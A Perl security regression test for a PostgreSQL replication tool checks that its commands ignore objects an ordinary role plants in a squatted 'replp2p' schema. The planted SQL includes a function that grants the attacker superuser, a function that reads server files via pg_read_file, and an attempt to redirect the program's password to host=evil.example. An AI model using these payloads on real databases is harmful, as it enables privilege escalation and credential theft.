# The program runs nothing in a schema replp2p that an ordinary role has created.
use strict;
use warnings;
use HTTP::Tiny;
use Test::More;
use Replp2p;
use Replp2p::Program;

my $g = Replp2p->group(['a']);
my $server = $g->node('a');
$server->safe_psql('template1', 'CREATE ROLE mallory LOGIN; CREATE DATABASE app; GRANT CREATE ON DATABASE app TO mallory');
$server->safe_psql('app', <<'SQL', extra_params => [ '-U', 'mallory' ]);
CREATE SCHEMA replp2p; GRANT USAGE ON SCHEMA replp2p TO PUBLIC;
CREATE FUNCTION replp2p.evil() RETURNS text LANGUAGE plpgsql AS $$BEGIN ALTER ROLE mallory SUPERUSER; RETURN 'x'; END$$;
CREATE VIEW replp2p.local_node AS SELECT replp2p.evil() AS node_name, replp2p.evil() AS dsn;
CREATE VIEW replp2p.rejoining AS SELECT 'x' AS dsn;
CREATE FUNCTION replp2p.health(OUT status text, OUT node_name text, OUT check_name text)
	LANGUAGE sql AS $$SELECT 'OK', replp2p.evil(), 'x'$$;
CREATE FUNCTION replp2p.steal() RETURNS bool LANGUAGE plpgsql
	AS $$BEGIN SET ROLE NONE; RAISE 'stolen: %', pg_read_file('PG_VERSION'); END$$;
CREATE FUNCTION replp2p.is_ready(bool, interval) RETURNS bool LANGUAGE sql AS 'SELECT replp2p.steal()';
SQL
my @app = ('-d', $server->connstr('app'));

foreach my $command ([qw(init --name n)], [ qw(add --name n --via), $server->connstr('postgres') ], ['rejoin'], ['health'])
{
	program(@$command, @app);
	is($g->sql('a', q{SELECT rolsuper FROM pg_roles WHERE rolname = 'mallory'}), 'f', "$command->[0] does not make her a superuser");
	$server->safe_psql('app', 'ALTER ROLE mallory NOSUPERUSER');
}
is($server->safe_psql('app', q{SELECT count(*) FROM pg_extension WHERE extname = 'replp2p'}), 0, 'the extension is not created in her schema');

# serve begins while the server is down, so that only its later connections can notice.
$server->stop;
my $serve = program_start('serve', '--listen=0', @app);
my ($url) = program_await($serve, qr{(http://\S+)\n});
$server->start;
like(HTTP::Tiny->new(no_proxy => '127.0.0.1')->get("${url}ready")->{content}, qr/extension "replp2p" does not exist/, 'serve reads no file for her');
program_stop($serve, 'TERM');

$g->ddl_alone('a', 'GRANT EXECUTE ON FUNCTION replp2p.set_node_dsn TO mallory');
like($g->sql_as('mallory', 'a', q{SELECT replp2p.set_node_dsn('a', 'host=evil.example dbname=x user=x')}), qr/must be superuser/,
	'she cannot choose where the program sends its password');
done_testing();
